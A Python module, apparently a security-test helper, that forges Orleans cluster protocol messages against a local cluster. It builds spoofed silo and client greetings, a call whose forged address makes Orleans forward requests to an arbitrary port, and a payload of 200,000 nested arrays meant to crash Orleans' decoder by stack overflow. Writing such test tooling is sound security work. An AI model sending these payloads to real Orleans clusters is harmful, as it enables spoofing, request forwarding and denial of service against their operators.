"""Just enough of Orleans' protocol to lie in it. The format is that of `MessageSerializer` in Orleans 10."""

import contextlib
import socket
import struct

import zkwire

_REQUEST = 1 << 16
_HAS_CONTEXT = 1 << 4

# What a silo of the cluster "coord" at 127.0.0.1:21999 sends first.
_SILO = bytes.fromhex(
    "20081503212020604256EA2A41117379732E73696C6FE0E021605A230FDD414930313131313131312D313131312D313131312D313131"
    "312D313131313131313131313131E0E02140097F000001017CAF0261F54E6209E0410B636F6F7264E0")
SILO_GREETING = struct.pack("<i", len(_SILO)) + _SILO

# The hash of the type "sys.client". The silo refuses any other.
_CLIENT_HASH = bytes.fromhex("6AFE65C7")

# The first call of each client asks a silo for its kinds of grains. Each name comes after its hash.
_MANIFEST = b"\x21\xaf\xd9\x18\xf7sys.svc.manifest"
_GET_MANIFEST = (b'\x30\x01\xfd\x4d\x47\xa7\xb3("inv",[GrainRef],'
                 b'[Orleans.Runtime.IClusterManifestSystemTarget,Orleans.Core],"4EFCA109")\xe0')


def _number(value):
    """The zeros at the low end of the first byte count the further bytes."""
    size = max(1, -(-value.bit_length() // 7))
    return ((value << size) | (1 << (size - 1))).to_bytes(size, "little")


def _name(text, its_hash=bytes(4)):
    """Orleans believes the hash that comes with a client's name or a key."""
    return _number(len(text)) + its_hash + text


def _address(port):
    """A hash, the IP address, the port, and the generation 0."""
    address = bytes(4) + _number(4) + socket.inet_aton(zkwire.HOST) + _number(port) + bytes(4)
    return _number(len(address)) + address


def greeting(client=b"0", key_hash=0):
    """What a client of the cluster "coord" sends first."""
    body = (bytes.fromhex("2008150321202060") + _CLIENT_HASH + bytes.fromhex("41157379732E636C69656E74E0E02160")
            + struct.pack("<I", key_hash) + b"\x41" + _number(len(client)) + client
            + bytes.fromhex("E0E0C101410B636F6F7264E0"))
    return struct.pack("<i", len(body)) + body


def call_of_silo(port, context=b""):
    """A call that Orleans passes on to whoever listens at that port. With None, the call lacks the address."""
    header = (struct.pack("<Iq", _REQUEST | (_HAS_CONTEXT if context else 0), 1)
              + _name(b"sys.client", _CLIENT_HASH) + _name(b"0") + _MANIFEST + _name(b"0")
              + _number(0) + (_address(port) if port else _number(0))
              + (_number(1) + _number(1) + context if context else b""))
    return struct.pack("<ii", len(header), len(_GET_MANIFEST)) + header + _GET_MANIFEST


def nested_call():
    """A call with 200,000 nested arrays. They overflow the stack of Orleans' decoder."""
    return call_of_silo(1, context=b"\x29\x2f\x00\x03" * 200_000 + b"\xe0" * 200_000)


@contextlib.contextmanager
def sent(port, data):
    """A connection that has sent these bytes, or as many as the other side took."""
    with socket.create_connection((zkwire.HOST, port), zkwire.DEADLINE) as connection:
        with contextlib.suppress(ConnectionError):
            connection.sendall(data)
        yield connection
